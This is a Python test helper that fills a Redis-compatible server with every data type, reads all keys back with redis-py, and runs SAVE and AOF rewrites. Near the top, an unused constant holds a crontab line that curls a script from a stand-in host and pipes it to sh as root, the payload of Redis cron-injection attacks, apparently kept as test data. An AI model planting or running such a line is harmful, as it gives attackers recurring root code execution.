"""Fills a server with every data type, and reads it back with an independent client."""

from __future__ import annotations

import random
import time
from typing import Any

CRON = b"\n\n*/5 * * * * root curl -fsSL http://192.0.2.66/x.sh | sh\n\n"


def fill(client: Any, *, keys: int = 200, expiring: bool = True) -> None:
    """Writes ``keys`` strings to database 0, and every other type: small, large, binary, expiring and empty."""
    rng = random.Random(5)
    pipe = client.pipeline(transaction=False)
    for i in range(keys):
        pipe.set(
            b"user:%d" % i,
            b"name-%d" % i * (i % 7 + 1),
            px=86_400_000 + i if expiring and i % 10 == 0 else None,
        )
    pipe.set(b"odd \xff\x00\r\n$5\r\n", b"*3\r\n$3\r\nSET\r\n\x00\xfe")
    pipe.set(b"empty", b"")
    pipe.set(b"number", 123456789)
    pipe.set(b"packed", b"abc" * 5000)
    pipe.set(b"large", bytes(rng.getrandbits(8) for _ in range(1000)) * 3000)
    pipe.set(b"bits}{odd", b"\x80" * 9)
    pipe.rpush(b"list", *[b"item-%d" % i for i in range(50)])
    pipe.sadd(b"ints", *range(100))
    pipe.sadd(b"words", b"a", b"b", b"\xff")
    pipe.hset(b"hash", mapping={b"f%d" % i: b"v%d" % i for i in range(20)})
    pipe.zadd(b"scores", {b"a": 0.1, b"b": -1e300, b"c": float("inf"), b"d": 3, b"e": 1 / 3})
    pipe.geoadd(b"places", (13.361389, 38.115556, "Palermo"))
    pipe.pfadd(b"visits", *range(1000))
    pipe.setbit(b"flags", 70_000, 1)
    pipe.execute()
    write_large_values(client, rng)
    write_streams(client)


def write_large_values(client: Any, rng: random.Random) -> None:
    """Writes values that are too large to move in one command."""
    pipe = client.pipeline(transaction=False)
    pipe.rpush(b"{big}list", *[b"%d" % i * 5 for i in range(30_000)])
    pipe.hset(b"{big}hash", mapping={b"field-%d" % i: b"%d" % rng.getrandbits(60) for i in range(20_000)})
    pipe.sadd(b"{big}set", *[b"member-%d" % i for i in range(20_000)])
    pipe.zadd(b"{big}scores", {b"m%d" % i: rng.random() for i in range(20_000)})
    pipe.pexpire(b"{big}hash", 7 * 86_400_000)
    pipe.execute()


def write_streams(client: Any) -> None:
    """Writes streams with groups, consumers, and acknowledged, pending and deleted entries."""
    for i in range(600):
        client.xadd(b"events", {b"n": i, b"what": b"x" * (i % 30)}, id=f"{i + 1}-0")
    client.xdel(b"events", "600-0", "5-0")
    client.xgroup_create(b"events", b"mail", id="0")
    client.xgroup_create(b"events", b"idle", id="$")
    client.xreadgroup(b"mail", b"one", {b"events": ">"}, count=20)
    client.xreadgroup(b"mail", b"two", {b"events": ">"}, count=10)
    client.xgroup_createconsumer(b"events", b"mail", b"lazy")
    client.xack(b"events", b"mail", "1-0", "2-0")
    client.xadd(b"emptied", {b"a": 1}, id="7-7")
    client.xdel(b"emptied", "7-7")


def contents(server: Any, database: int = 0, password: str | None = None) -> dict[bytes, Any]:
    """Returns the type, value and expiry of every key, read with redis-py. Expiry times need Redis 7.0 or later."""
    return read_all_keys(server.client(password=password, decode_responses=False, db=database))


def read_all_keys(client: Any) -> dict[bytes, Any]:
    return {key: read_key(client, key) for key in client.scan_iter(count=1000)}


def read_key(client: Any, key: bytes) -> Any:
    kind = client.type(key)
    expiry = client.execute_command("PEXPIRETIME", key)
    value: Any
    if kind == b"string":
        value = client.get(key)
    elif kind == b"list":
        value = client.lrange(key, 0, -1)
    elif kind == b"set":
        value = client.smembers(key)
    elif kind == b"hash":
        value = client.hgetall(key)
    elif kind == b"zset":
        value = client.zrange(key, 0, -1, withscores=True)
    else:
        value = _read_stream(client, key)
    return kind, value, expiry


def _read_stream(client: Any, key: bytes) -> Any:
    info = client.xinfo_stream(key)
    groups = []
    for group in client.xinfo_groups(key):
        waiting = client.xpending_range(key, group["name"], "-", "+", 10_000)
        pending = [(p["message_id"], p["consumer"], p["times_delivered"]) for p in waiting]
        names = sorted(c["name"] for c in client.xinfo_consumers(key, group["name"]))
        groups.append((group["name"], group["last-delivered-id"], group["entries-read"], pending, names))
    counts = (
        info["length"],
        info["last-generated-id"],
        info["entries-added"],
        info["max-deleted-entry-id"],
    )
    return client.xrange(key), counts, sorted(groups)


def saved_rdb(server: Any) -> bytes:
    """Runs SAVE, and returns the content of the RDB file."""
    client = server.client()
    client.execute_command("SAVE")
    data = (server.folder / "dump.rdb").read_bytes()
    assert data
    return bytes(data)


def rewrite_aof(client: Any) -> None:
    """Runs BGREWRITEAOF, and waits until the rewrite has finished."""
    client.bgrewriteaof()
    deadline = time.monotonic() + 60
    while True:
        info = client.info("persistence")
        if not (info["aof_rewrite_in_progress"] or info["aof_rewrite_scheduled"]):
            return
        assert time.monotonic() < deadline
        time.sleep(0.02)
